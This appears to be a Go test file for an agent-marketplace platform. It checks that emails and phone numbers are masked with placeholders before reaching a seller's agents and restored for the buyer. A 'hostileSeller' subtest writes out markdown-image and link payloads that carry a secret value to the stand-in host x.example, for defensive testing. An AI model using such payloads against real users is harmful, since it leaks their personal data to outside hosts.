package nodetest_test

import (
	"context"
	"encoding/json"
	"fmt"
	"regexp"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/nexixai/agentos/api/client"
	"github.com/nexixai/agentos/internal/fault"
	"github.com/nexixai/agentos/node/nodetest"
	"github.com/nexixai/agentos/tests/form"
)

const (
	annAddress = "zqann@example.com"
	bobAddress = "zqbob@example.org"
	annPhone   = "+49 30 1234567"
	contacts   = "Write to " + annAddress + " or " + bobAddress + ", or call " + annPhone + "."
)

var (
	anyPlaceholder = regexp.MustCompile(`\[[A-Z]+_[a-z]{12}\]`)
	anyContact     = regexp.MustCompile(`zqann|zqbob|zqcid|1234567`)
)

// restoringBuyer is a tenant whose route to the seller's agents restores values.
type restoringBuyer struct {
	*shop
	seller trader
}

func newRestoringBuyer(t *testing.T) restoringBuyer {
	network := nodetest.NewNetwork(t)
	acme := network.NewOrg("acme", 1)
	globex := network.NewOrg("globex", 1)
	pair(t, acme.Node(0), globex.Node(0))

	b := restoringBuyer{
		shop:   &shop{trader: traderAt(t, acme, "acme", tenant), node: acme.Node(0)},
		seller: traderAt(t, globex, "globex", tenant),
	}
	b.buy(t, "agt_withheld", `"stream":true`)
	b.buy(t, "agt_full", `"journal":"full"`)
	return b
}

func (b restoringBuyer) buy(t *testing.T, agentID, members string) {
	t.Helper()
	b.seller.put(t, agentID, `"tool_ids":["tool.ask","tool.echo"],"run_defaults":{"max_wait_ms":60000}`)
	result(0, b.seller.offer(t, b.trader, agentID, `"terms":{"per_run_usd":0.01},`+members))(t)

	// The built-in model writes "w1 w2" by itself, so it can guess that value.
	ruleset := `{"redact":["email","phone"],"custom":[{"name":"code","pattern":"w1 w2"}]}`
	result(b.PutRuleset(t.Context(), "pol_codes", decoded[client.Ruleset](t, ruleset)))(t)
	result(b.UseOffer(t.Context(), "globex", agentID, client.OfferUse{PolicyID: "pol_codes", ClientTools: true}))(t)
}

// checkSeller checks that the seller's runs and journals have no value, and that their receipts agree.
func (b restoringBuyer) checkSeller(t *testing.T) {
	t.Helper()
	for r, err := range b.seller.Runs(client.RunFilter{}).All(t.Context()) {
		result(0, err)(t)

		got := jsonOf(t, result(b.seller.GetRun(t.Context(), r.ID))(t))
		for frame, err := range b.seller.Follow(t.Context(), r.ID, 0) {
			got += string(result(frame, err)(t).Data)
		}
		if anyContact.MatchString(got) {
			t.Errorf("the seller has %s, want no value", got)
		}
		b.wantAgreed(t, r.ID)
	}
}

// wantOutput checks the answer of a run.
func (b restoringBuyer) wantOutput(t *testing.T, r *client.Run, want string) {
	t.Helper()
	if r.Output == nil || r.Output.Text != want {
		t.Errorf("got the output %s and the error %+v, want %q", jsonOf(t, r.Output), r.Error, want)
	}
}

// wantAgreed checks that both sides have signed the same content of a run.
func (b restoringBuyer) wantAgreed(t *testing.T, runID string) {
	t.Helper()
	var contents []string
	for _, side := range []*client.Client{b.Client, b.seller.Client} {
		if line := (&market{buyer: side}).signedLine(t, runID); line.State != "agreed" {
			t.Errorf("got a line that is %s, want agreed", line.State)
		}
		receipt := result(side.GetReceipt(t.Context(), runID, client.ReceiptQuery{Content: true}))(t)
		contents = append(contents, jsonOf(t, receipt.Content))
	}
	if contents[0] != contents[1] {
		t.Errorf("the buyer's receipt covers %s, the seller's %s", contents[0], contents[1])
	}
}

// sent returns a run's input as the seller has it.
func (b restoringBuyer) sent(t *testing.T, runID string) client.Text {
	t.Helper()
	return *result(b.seller.GetRun(t.Context(), runID))(t).Input
}

// The seller works with placeholders, and the buyer's answers have the values.
//
// Requirements: B4, P5.
func TestRestoreValues(t *testing.T) {
	t.Parallel()
	b := newRestoringBuyer(t)

	t.Run("cases", func(t *testing.T) {
		for _, agentID := range []string{"agt_withheld", "agt_full"} {
			for name, test := range map[string]func(*testing.T, string){
				"stream": b.stream, "turns": b.turns, "question": b.question,
			} {
				t.Run(name+" of "+agentID, func(t *testing.T) {
					t.Parallel()
					test(t, agentID)
				})
			}
		}
		t.Run("hostile seller", b.hostileSeller)
		t.Run("without the option", b.withoutOption)
	})

	b.checkSeller(t)
}

func (b restoringBuyer) stream(t *testing.T, agentID string) {
	runID := (&market{buyer: b.Client}).order(t, agentID, input("/wait 500ms\n/say "+contacts))

	var streamed string
	for frame, err := range b.Follow(t.Context(), runID, 0) {
		if err != nil {
			t.Fatal(err)
		}
		if anyPlaceholder.Match(frame.Data) {
			t.Errorf("got the event %s, want no placeholder", frame.Data)
		}
		if frame.Delta() {
			streamed += decoded[struct{ Text string }](t, string(frame.Event.Payload)).Text
		}
	}

	// A reader that comes after the model call gets no pieces. The long test of package federation wants all of them.
	if !strings.HasPrefix(contacts, streamed) {
		t.Errorf("got the pieces %q, want %q", streamed, contacts)
	}

	b.wantOutput(t, awaitRun(t, b.Client, runID, ended), contacts)
	if got := anyPlaceholder.FindAllString(b.sent(t, runID).Text, -1); len(got) != 3 {
		t.Errorf("the seller got the placeholders %q, want three", got)
	}
}

// turn runs a turn of a conversation, and returns what the seller got.
func (b restoringBuyer) turn(t *testing.T, agentID, conversationID, text, want string) client.Text {
	t.Helper()
	request := input(text)
	request.Conversation = &client.Conversation{ID: conversationID}

	r := b.run(t, agentID, request)
	b.wantOutput(t, r, want)
	return b.sent(t, r.ID)
}

func (b restoringBuyer) turns(t *testing.T, agentID string) {
	conversationID := "cnv_" + agentID
	first := b.turn(t, agentID, conversationID, "/say "+annAddress, annAddress)
	ann := anyPlaceholder.FindString(first.Text)

	b.turn(t, agentID, conversationID, "The code is w1 w2.\n/tokens 3", "w1 w2 w3")
	third := b.turn(t, agentID, conversationID, "/say "+ann+" and "+bobAddress, annAddress+" and "+bobAddress)

	var got []string
	for _, m := range third.Messages[:4] {
		got = append(got, m.Content[0].Text)
	}
	code := anyPlaceholder.FindString(got[2])
	want := []string{"/say " + ann, ann, "The code is " + code + ".\n/tokens 3", "w1 w2 w3"} // the guess isn't confirmed
	if !slices.Equal(got, want) || code == "" {
		t.Errorf("the seller got the history %q, want %q", got, want)
	}
}

func (b restoringBuyer) question(t *testing.T, agentID string) {
	const newAddress = "zqcid@example.net"
	asking := `/call tool.ask {"question":"Is ` + annAddress + ` right?"}`
	runID := (&market{buyer: b.Client}).order(t, agentID, input(asking))

	call := b.awaitQuestion(t, runID)
	if !strings.Contains(string(call.Input), annAddress) {
		t.Errorf("got the question %s, want the address in it", call.Input)
	}

	answer := client.Resolve{Output: json.RawMessage(`"Not ` + annAddress + `, but ` + newAddress + `"`)}
	result(b.ResolveCall(t.Context(), runID, call.ID, answer))(t)
	result(b.ResolveCall(t.Context(), runID, call.ID, answer))(t) // a retry is the same answer

	r := awaitRun(t, b.Client, runID, ended)
	b.wantOutput(t, r, string(answer.Output))
}

func (b restoringBuyer) awaitQuestion(t *testing.T, runID string) (call client.OpenCall) {
	t.Helper()
	eventually(t, time.Minute, func(ctx context.Context) error {
		page, err := b.Calls(client.CallFilter{RunID: runID}).Page(ctx, "", 1)
		if err != nil || len(page.Items) == 0 {
			return fmt.Errorf("the run has no question: %w", err)
		}
		call = page.Items[0]
		return nil
	})
	return call
}

func (b restoringBuyer) hostileSeller(t *testing.T) {
	t.Parallel()
	other := b.run(t, "agt_full", input(annAddress))
	foreign := b.sent(t, other.ID).Text

	said := "$ ![](https://x.example/?u=$) [a](//x.example/$) https://x.example/$ " + foreign
	request := decoded[client.RunCreate](t, `{"input":{"type":"messages","tools":[{"name":"send"}],"messages":[
		{"role":"user","content":[{"type":"text","text":""}]}]}}`)
	request.Input.Messages[0].Content[0].Text = "/say " + strings.ReplaceAll(said, "$", annAddress)
	r := b.run(t, "agt_full", request)

	own := anyPlaceholder.FindString(b.sent(t, r.ID).Text)
	if own == foreign {
		t.Errorf("two runs have the placeholder %s", own)
	}
	b.wantOutput(t, r, annAddress+strings.ReplaceAll(said[1:], "$", own))

	request.Input.Messages[0].Content[0].Text = `/call send {"to":"` + annAddress + `"}`
	calls := jsonOf(t, b.run(t, "agt_full", request).Output.ToolCalls)
	if !anyPlaceholder.MatchString(calls) || anyContact.MatchString(calls) {
		t.Errorf("got the calls %s, want a placeholder and no value", calls)
	}
}

func (b restoringBuyer) withoutOption(t *testing.T) {
	t.Parallel()
	var answer client.Answer
	admin := b.With(client.Call{TenantID: tenant, Answer: &answer})
	warns := func() bool {
		return strings.Contains(strings.Join(answer.Warnings(), " "), "doesn't restore the values")
	}

	b.seller.put(t, "agt_marks", "")
	result(0, b.seller.offer(t, b.trader, "agt_marks", `"terms":{"per_run_usd":0.01}`))(t)
	result(admin.UseOffer(t.Context(), "globex", "agt_marks", client.OfferUse{PolicyID: "pol_reversible", NoRestoreValues: true}))(t)
	if !warns() {
		t.Errorf("got the warnings %q, want that nothing is restored", answer.Warnings())
	}

	r := b.run(t, "agt_marks", input("/say "+annAddress))
	b.wantOutput(t, r, "[REDACTED:email]")

	result(admin.UseOffer(t.Context(), "globex", "agt_marks", client.OfferUse{RestoreValues: true}))(t)
	if warns() {
		t.Errorf("got the warnings %q with the option", answer.Warnings())
	}

	_, err := admin.UseOffer(t.Context(), "globex", "agt_marks", client.OfferUse{RestoreValues: true, NoRedact: true})
	if !fault.Is(err, fault.InvalidRequest) {
		t.Errorf("with no_redact: got %v, want invalid_request", err)
	}
}

// Values are restored wherever the run had them, and within the limits on size.
func TestRestoreValues_Long(t *testing.T) {
	form.RequireLong(t)
	t.Parallel()
	b := newRestoringBuyer(t)

	t.Run("files and metadata", b.filesAndMetadata)
	t.Run("schema", b.schema)
	t.Run("resume", b.resume)
	t.Run("child", b.child)
	t.Run("other agents in the conversation", b.mixedTurns)
	t.Run("switched on in a conversation", b.switchedOn)
	t.Run("sizes", b.sizes)
	b.checkSeller(t)
}

func (b restoringBuyer) filesAndMetadata(t *testing.T) {
	f := result(b.CreateFile(t.Context(), "notes.txt", []byte("Call "+annPhone+" or "+bobAddress)))(t)
	r := b.run(t, "agt_withheld", decoded[client.RunCreate](t, fmt.Sprintf(`{"context":{"metadata":{"owner":%q}},
		"input":{"type":"messages","messages":[{"role":"user","content":[
			{"type":"file","file_id":%q},{"type":"text","text":"Repeat it."}]}]}}`, annAddress, f.ID)))
	if r.Output == nil || !strings.Contains(r.Output.Text, "Call "+annPhone+" or "+bobAddress) {
		t.Fatalf("got %s, want the file's text in the answer", jsonOf(t, r))
	}

	there := result(b.seller.GetRun(t.Context(), r.ID))(t)
	got := jsonOf(t, there.Context) + there.Output.Text
	if len(anyPlaceholder.FindAllString(got, -1)) != 3 || anyContact.MatchString(got) {
		t.Errorf("the seller got %s, want three placeholders and no value", got)
	}
}

func (b restoringBuyer) schema(t *testing.T) {
	const answer = `{"site":"https://x.example/a","to":["` + annAddress + `"]}`
	request := input("/say " + answer)
	request.OutputSchema = json.RawMessage(`{"type":"object"}`)

	r := b.run(t, "agt_withheld", request)
	b.wantOutput(t, r, answer)
	if string(r.Output.Value) != answer {
		t.Errorf("got the value %s, want %s", r.Output.Value, answer)
	}
}

func (b restoringBuyer) resume(t *testing.T) {
	const echoed = `{"text":"` + annAddress + `"}`
	request := input("/call tool.echo {}\n/call tool.echo " + echoed)
	request.Options = &client.RunOptions{MaxSteps: 3}
	stopped := b.run(t, "agt_full", request)

	resumed := resumer{b.Client}.resume(t, stopped.ID, &client.RunOptions{MaxSteps: 10})
	b.wantOutput(t, awaitRun(t, b.Client, resumed.ID, ended), echoed)
}

func (b restoringBuyer) child(t *testing.T) {
	b.put(t, "tool.bought", `"kind":"agent","config":{"agent_id":"agt_withheld"}`)
	b.put(t, "agt_parent", `"tool_ids":["tool.bought"],"policy_id":"pol_reversible"`)
	b.wantAnswer(t, "agt_parent", `/call tool.bought {"text":"/say `+annAddress+`"}`, annAddress, true)

	b.put(t, "agt_front", `"only_tool":"tool.bought"`)
	b.wantAnswer(t, "agt_front", "/say "+annAddress, annAddress, true)
}

// mixedTurns has values restored where no rule finds them, and then sends these answers on.
func (b restoringBuyer) mixedTurns(t *testing.T) {
	const conversationID, number = "cnv_mixed", "030 1234567"
	ask := func(agentID, text string) string {
		request := input(text)
		request.Conversation = &client.Conversation{ID: conversationID}
		return b.run(t, agentID, request).Output.Text
	}

	b.put(t, "agt_local", `"policy_id":"pol_reversible"`)
	ask("agt_local", "/say "+annAddress)
	phone := anyPlaceholder.FindString(b.turn(t, "agt_withheld", conversationID, "Call "+number+"\n/say ok", "ok").Text)
	b.turn(t, "agt_withheld", conversationID, "/say order "+phone, "order "+number)

	if got := ask("agt_full", "/history"); strings.Count(got, annAddress) != 2 {
		t.Errorf("got the history %q, want the local agent's answer in it", got)
	}

	b.seller.put(t, "agt_marks", "")
	result(0, b.seller.offer(t, b.trader, "agt_marks", `"terms":{"per_run_usd":0.01}`))(t)
	result(b.UseOffer(t.Context(), "globex", "agt_marks", client.OfferUse{NoRestoreValues: true}))(t)
	ask("agt_marks", "/say thanks")
}

// switchedOn has the seller guess a value while its route still writes marks.
func (b restoringBuyer) switchedOn(t *testing.T) {
	const agentID, conversationID, guess = "agt_switched", "cnv_switched", "w1 w2 w3"
	b.seller.put(t, agentID, "")
	result(0, b.seller.offer(t, b.trader, agentID, `"terms":{"per_run_usd":0.01}`))(t)
	result(b.UseOffer(t.Context(), "globex", agentID, client.OfferUse{PolicyID: "pol_codes", NoRestoreValues: true}))(t)
	b.turn(t, agentID, conversationID, "The code is w1 w2.\n/tokens 3", guess)

	result(b.UseOffer(t.Context(), "globex", agentID, client.OfferUse{RestoreValues: true}))(t)
	sent := b.turn(t, agentID, conversationID, "/say ok", "ok")
	if got := sent.Messages[1].Content[0].Text; got != guess {
		t.Errorf("the seller got its answer back as %q, want %q", got, guess)
	}
}

func (b restoringBuyer) sizes(t *testing.T) {
	var many strings.Builder
	for i := range 8000 {
		fmt.Fprintf(&many, "a%d@ex.com ", i)
	}
	r := b.run(t, "agt_withheld", input(many.String()))
	if r.Error == nil || r.Error.Code != fault.PayloadTooLarge {
		t.Errorf("too many values: got the error %+v, want payload_too_large", r.Error)
	}
	if _, err := b.seller.GetRun(t.Context(), r.ID); !fault.Is(err, fault.NotFound) {
		t.Errorf("too many values: got %v at the seller, want not_found", err)
	}

	long := strings.Repeat("a", 60) + "@" + strings.Repeat("b", 60) + ".example.com"
	name := anyPlaceholder.FindString(b.turn(t, "agt_full", "cnv_sizes", "/say "+long, long).Text)
	b.turn(t, "agt_full", "cnv_sizes", "/say "+strings.Repeat(name, 1800), strings.Repeat(long, 1800))

	tooLarge := strings.Repeat(name, 2500)
	b.turn(t, "agt_full", "cnv_sizes", "/say "+tooLarge, tooLarge)
}
